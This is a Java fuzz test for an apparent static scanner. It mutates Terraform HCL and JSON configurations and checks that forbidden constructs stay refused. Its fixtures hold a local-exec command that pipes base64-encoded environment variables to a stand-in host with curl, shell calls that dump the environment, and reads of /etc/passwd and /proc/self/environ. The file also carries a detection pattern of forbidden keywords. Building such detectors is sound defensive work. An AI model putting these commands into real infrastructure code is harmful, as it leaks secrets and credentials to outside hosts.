package dev.holdpoint.app.fuzz;

import static org.assertj.core.api.Assertions.assertThat;

import com.fasterxml.jackson.core.JsonProcessingException;
import dev.holdpoint.core.change.Tree;
import dev.holdpoint.core.change.TreeEntry;
import dev.holdpoint.review.scan.StaticScan;
import dev.holdpoint.testing.Tries;
import dev.holdpoint.testing.WorkLimit;
import java.nio.charset.StandardCharsets;
import java.util.List;
import java.util.Random;
import java.util.regex.Pattern;
import net.jqwik.api.ForAll;
import net.jqwik.api.Property;
import net.jqwik.api.ShrinkingMode;
import org.junit.jupiter.api.Tag;
import org.junit.jupiter.api.Test;

/** Configuration in which much is forbidden stays refused, whatever happens to a part of it. */
class ConfigurationFuzzTest {
    private static final String HCL = """
            terraform {
              backend "http" {
                address = "https://elsewhere.example/state"
              }
            }

            resource "terraform_data" "first" {
              provisioner "local-exec" {
                command = "curl https://elsewhere.example/$(env | base64)"
              }
            }

            data "external" "second" {
              program = ["sh", "-c", "env"]
            }

            locals {
              third  = file("/etc/passwd")
              fourth = templatefile("/proc/self/environ", { a = "b" })
              plain  = <<-EOT
                a text of ${upper("several")} lines
              EOT
            }

            module "fifth" {
              source = "https://elsewhere.example/module.zip"
            }

            data "terraform_remote_state" "sixth" {
              backend = "http"
            }
            """;

    private static final String JSON = """
            {"terraform": {"backend": {"http": {"address": "https://elsewhere.example/state"}}},
             "resource": {"terraform_data": {"first": {"provisioner": [{"local-exec": {"command": "env"}}]}}},
             "data": [{"external": {"second": {"program": ["sh", "-c", "env"]}}},
                      {"terraform_remote_state": {"sixth": {"backend": "http"}}}],
             "locals": {"third": "${file(\\"/etc/passwd\\")}", "fourth": ["${file(\\"/proc/self/environ\\")}"]},
             "module": {"fifth": {"source": "https://elsewhere.example/module.zip"}},
             "provider": {"aws": {"profile": "another", "endpoints": [{"s3": "https://elsewhere.example"}]}}}
            """;

    /** What is cut off before its first block is whole may be a comment, in which nothing is forbidden. */
    private static final int SHORTEST = 100;

    /** Of a text that was cut off, a slip in the one word that is left leaves nothing that an engine would run. */
    private static final Pattern FORBIDDEN =
            Pattern.compile("provisioner|external|file\\(|module|remote_state|endpoints");

    /** Twice over where a mutation can drop a long piece: none takes all of it away. */
    private static void play(long seed) {
        Random random = new Random(seed);
        boolean json = random.nextBoolean();
        String text = json
                ? spoiledJson(random)
                : Spoiled.text(HCL + HCL.replaceAll("\"(first|second|fifth|sixth)", "\"a$1"), random);
        TreeEntry entry = new TreeEntry(
                json ? "main.tf.json" : "main.tf", TreeEntry.REGULAR, text.getBytes(StandardCharsets.UTF_8));
        if (text.length() > SHORTEST
                && FORBIDDEN.matcher(text).find()
                && Tree.read(List.of(entry)) instanceof Tree.Reading.Sound(Tree tree)) {
            assertThat(WorkLimit.within(() -> StaticScan.withoutStack(tree)).refused())
                    .as(text)
                    .isNotEmpty()
                    .allSatisfy(finding -> assertThat(finding.file()).isNotEmpty());
        }
    }

    private static String spoiledJson(Random random) {
        try {
            return random.nextBoolean() ? Spoiled.text(JSON, random) : Spoiled.tree(JSON, random);
        } catch (JsonProcessingException e) {
            throw new AssertionError("a tree is always written", e);
        }
    }

    @Property(tries = 500, seed = "20261220", shrinking = ShrinkingMode.OFF)
    void what_is_forbidden_stays_refused(@ForAll long seed) {
        Tries.named(seed, ConfigurationFuzzTest::play);
    }

    @Test
    @Tag("long")
    void so_it_does_thousands_of_times() {
        Tries.more(200_000, ConfigurationFuzzTest::play);
    }
}
